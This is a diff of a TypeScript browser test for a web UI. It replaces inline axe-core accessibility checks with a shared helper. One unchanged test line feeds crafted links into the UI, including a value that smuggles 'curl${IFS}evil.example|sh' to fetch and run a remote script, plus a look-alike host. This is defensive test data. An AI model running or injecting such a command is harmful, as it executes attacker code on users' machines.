@@ -1,17 +1,16 @@
 /** The web UI in a real browser with a real hub. Skipped if Chromium or Chrome isn't installed. */
 import assert from 'node:assert/strict';
 import fs from 'node:fs';
-import { createRequire } from 'node:module';
 import os from 'node:os';
 import path from 'node:path';
 import { gzipSync } from 'node:zlib';
-import type { AxeResults } from 'axe-core';
 import type { Browser, BrowserContext, BrowserContextOptions, Locator, Page } from 'playwright-core';
 import { v7 as uuid } from 'uuid';
 import { openSession } from '../../../core/client/transport/hub-session';
 import { MAX_BATCH_ENTRIES } from '../../../core/base/limits';
 import type { EntryList } from '../../../core/protocol/web-api';
 import { changeAccess } from '../../support/access';
+import { listAccessibilityViolations } from '../../support/accessibility';
 import { CHROME, launchChrome } from '../../support/chrome';
 import { HOSTILE_ENTRIES } from '../../support/hostile-entries';
 import { type HubProcess, registerClient, startHub } from '../../support/hub-process';
@@ -20,8 +19,6 @@ import { upgradeStatus } from '../../support/raw-session';
 import { runCommand } from '../../support/run-command';
 import { fullScale } from '../../support/scale';
 import { shared } from '../../support/shared-entry';
-
-const AXE = fs.readFileSync(createRequire(path.resolve('package.json')).resolve('axe-core/axe.min.js'), 'utf8');
 
 const DECISION = `Store timestamps in UTC
 
@@ -106,16 +103,6 @@ describe('the web UI', () => {
       return { status: response.status, text: await response.text() };
     }, url);
 
-  /** Lists accessibility violations. `axe-core` must already be loaded in the page. */
-  async function violations(page: Page): Promise<readonly string[]> {
-    // The previous search's rows are dimmed until the new ones arrive.
-    await page.locator('[aria-busy=true]').waitFor({ state: 'detached' });
-    const { violations: found } = await page.evaluate(() =>
-      (globalThis as unknown as { axe: { run: () => Promise<AxeResults> } }).axe.run(),
-    );
-    return found.map(({ id, nodes }) => `${id} ${nodes[0]?.html ?? ''} ${nodes[0]?.failureSummary ?? ''}`);
-  }
-
   const open = (page: Page, url: string): Promise<void> =>
     page.evaluate((wanted) => {
       history.pushState(null, '', wanted);
@@ -177,8 +164,7 @@ describe('the web UI', () => {
     const link = page.getByRole('link', { name: 'Join in VS Code' });
     assert.equal(await link.getAttribute('href'), `vscode://ctx-hub.ctx-hub/join?${line}`);
     assert.match(await page.locator('pre').innerText(), /npm install -g \.\/ctx-hub-\d+\.\d+\.\d+\.tgz\nctx join /);
-    await page.evaluate(AXE);
-    assert.deepEqual(await violations(page), []);
+    assert.deepEqual(await listAccessibilityViolations(page), []);
     // Anyone can craft a link to the web UI.
     for (const other of ['a/b;curl${IFS}evil.example|sh', line.replace(/^[^/]+/, 'evil.example:9900')]) {
       await page.goto('about:blank');
@@ -734,7 +720,6 @@ describe('the web UI', () => {
     const entry = (
       JSON.parse((await fetched(page, '/v1/entries?q=timestamps')).text) as { rows: { sequence: number }[] }
     ).rows[0];
-    await page.evaluate(AXE);
     // Each screen has a selector that matches only after its data has loaded.
     const screens: readonly (readonly [url: string, last: string, button?: string])[] = [
       ['/', '.row:not(.hit)'],
@@ -765,7 +750,7 @@ describe('the web UI', () => {
         for (const colorScheme of colorSchemes) {
           await page.emulateMedia({ colorScheme });
           const where = `${url} ${button ?? ''} ${width} ${colorScheme}`;
-          problems.push(...(await violations(page)).map((violation) => `${where}: ${violation}`));
+          problems.push(...(await listAccessibilityViolations(page)).map((violation) => `${where}: ${violation}`));
         }
         const tooWide = await page.evaluate(() =>
           [document.documentElement, ...document.querySelectorAll('main, dialog')].some(
